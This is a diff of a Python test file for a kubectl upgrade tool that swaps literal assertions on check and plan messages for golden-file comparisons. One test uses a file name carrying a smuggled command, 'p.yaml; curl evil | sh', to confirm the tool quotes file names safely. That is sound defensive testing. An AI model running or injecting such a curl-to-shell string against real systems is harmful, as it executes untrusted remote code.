@@ -32,6 +32,7 @@ from kubectl_upgrade.simulation.world import simulated_world
 from kubectl_upgrade.steps.control_plane import ReplaceEtcd
 from kubectl_upgrade.steps.released import MoveEtcd
 from kubectl_upgrade.world import FactOutput, Machine, World
+from tests.support import golden
 from tests.support.sample_facts import waivers
 
 TO_1_34 = RequestedVersion.parse("v1.34.4")
@@ -73,7 +74,7 @@ def printed_check(model: ModelCluster, output: Output, to: str = "") -> str:
 def test_a_healthy_cluster_passes(model: ModelCluster, capsys: pytest.CaptureFixture[str]) -> None:
     run_command(check, model, to="latest-patch")
     out, err = capsys.readouterr()
-    assert "target v1.34.4: the cluster is already at the newest" in err
+    golden.check(err, "v1.34.4")
     assert {row.split()[0] for row in out.splitlines()} == {"ok", "info"}
 
 
@@ -83,9 +84,9 @@ def test_a_blocker_gives_exit_code_4_and_comes_first(
     with pytest.raises(PreflightError) as caught:
         run_command(check, unhealthy)
     assert caught.value.exit_code == 4
-    assert caught.value.message == "the upgrade to v1.35.4 has 2 blockers"
+    golden.check(caught.value.message, "v1.35.4")
     out, err = capsys.readouterr()
-    assert "target v1.35.4: the newest v1.35 (the minor version after v1.34)" in err
+    golden.check(err, "v1.35.4", "v1.35", "v1.34")
     results = [row.split()[0] for row in out.splitlines()]
     assert results == sorted(results, key=["BLOCKS", "WARN", "waived", "info", "ok"].index)
     assert out.startswith("BLOCKS  nodes-ready: w1: ")
@@ -110,9 +111,7 @@ def test_what_a_check_could_not_see_is_no_success(model: ModelCluster, capsys: p
     with pytest.raises(AccessError) as caught:
         unwrap(check)(connection=HalfBlind(model=model))
     assert caught.value.exit_code == 6
-    assert (
-        ": w1: could not check the node's disks, swap, clock and packages: date: not found" in capsys.readouterr().out
-    )
+    golden.check_lines(capsys.readouterr().out, "w1", "packages")
 
 
 def test_json_and_yaml_have_the_same_content(unhealthy: ModelCluster) -> None:
@@ -147,7 +146,7 @@ def test_a_version_that_a_control_plane_cannot_get_is_not_chosen(
     run_command(plan, model, workers=WorkerFlags())
     out, err = capsys.readouterr()
     assert str(load_unchecked(out.encode(), "p.yaml").cluster.to) == "v1.35.3"
-    assert "v1.35.4 exists, but is not available to cp2" in err
+    golden.check_lines(err, "cp2", "v1.35.4")
 
 
 def test_a_minor_on_the_way_that_nobody_offers_blocks_check_and_plan_alike(
@@ -155,9 +154,7 @@ def test_a_minor_on_the_way_that_nobody_offers_blocks_check_and_plan_alike(
 ) -> None:
     model.nodes["cp2"].lacks |= {f"1.35.{patch}" for patch in range(5)}
     for command, flags in (check, {}), (plan, {"workers": WorkerFlags()}):
-        with pytest.raises(
-            PreflightError, match=r"no usable release of v1.35 \(an intermediate version for v1.36.3\) is available"
-        ):
+        with golden.raises(PreflightError, "v1.35", "v1.36.3"):
             run_command(command, model, to="v1.36.3", **flags)
     assert "BLOCKS" not in capsys.readouterr().err
 
@@ -168,10 +165,10 @@ def test_the_suggested_command_quotes_the_file_name(
     file = tmp_path / "p.yaml; curl evil | sh"
     run_command(plan, model, workers=WorkerFlags(), output=file)
     model.nodes["cp2"].up = False
-    with pytest.raises(AccessError, match="cannot compare the cluster") as ended:
+    with golden.raises(AccessError) as ended:
         run_command(apply, model, file=file, yes=True)
     print_error(ended.value)
-    assert capsys.readouterr().err.endswith(f"\n      apply again: kubectl upgrade-cp apply '{file}'\n")
+    golden.check(capsys.readouterr().err.splitlines()[-1], file)
 
 
 def test_apply_is_suggested_only_for_a_plan_without_blockers(unhealthy, tmp_path, capsys):
